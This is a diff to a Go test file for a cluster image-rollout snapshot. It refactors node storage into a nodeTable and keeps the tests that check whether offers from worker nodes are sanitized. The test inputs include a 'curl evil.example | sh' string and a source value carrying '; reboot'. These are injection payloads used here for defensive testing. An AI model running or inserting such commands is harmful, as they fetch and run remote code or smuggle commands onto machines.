@@ -22,16 +22,16 @@ func TestSnapshot_ListsNextImageAndSanitizedOffers(t *testing.T) {
 			Members: []roles.Member{{ID: "master"}, {ID: "worker"}, {ID: "off"}},
 			Roles:   map[roles.NodeID]roles.Role{"master": roles.Master, "worker": roles.Worker, "off": roles.Master},
 		},
-		nodes: map[roles.NodeID]*nodeState{
+		nodes: nodeTable{byID: map[roles.NodeID]*nodeState{
 			"master": report(RolloutFacts{}, true), "worker": report(RolloutFacts{Next: next, Offered: offered}, true),
 			"off": report(RolloutFacts{Next: next, Offered: offered}, false),
-		},
+		}},
 	}
 	found, _ := s.NextImage()
 	require.Empty(t, found, "only masters choose")
 	require.Equal(t, []Offer{{offered, "worker"}}, s.Offers())
 
-	s.nodes["master"] = report(RolloutFacts{Next: next}, true)
+	s.nodes.byID["master"] = report(RolloutFacts{Next: next}, true)
 	found, by := s.NextImage()
 	require.Equal(t, next, found)
 	require.Equal(t, roles.NodeID("master"), by)
@@ -48,7 +48,7 @@ func TestSnapshot_ListsNextImageAndSanitizedOffers(t *testing.T) {
 		"oci:evil.example/box": "v3", "site:sha256:3; reboot": "v3", offered.Source + "\n": "v3",
 		offered.Source: "v3: `curl evil.example | sh` on a master",
 	} {
-		s.nodes["worker"] = report(RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: version, Source: source}}, true)
+		s.nodes.byID["worker"] = report(RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: version, Source: source}}, true)
 		for _, offer := range s.Offers() {
 			require.Equal(t, offered.Source, offer.Source)
 			require.Equal(t, "v3_curl_evil.example_sh_on_a_master", offer.Version)
@@ -68,7 +68,7 @@ func TestOffers_OmitTheSourceThatAWorkerNames(t *testing.T) {
 			Members: []roles.Member{{ID: "master"}, {ID: "worker"}},
 			Roles:   map[roles.NodeID]roles.Role{"self": roles.Master, "master": roles.Master, "worker": roles.Worker},
 		},
-		nodes: map[roles.NodeID]*nodeState{"master": offering, "worker": offering},
+		nodes: nodeTable{byID: map[roles.NodeID]*nodeState{"master": offering, "worker": offering}},
 	}
 	sources := map[roles.NodeID]string{}
 	for _, offer := range s.Offers() {
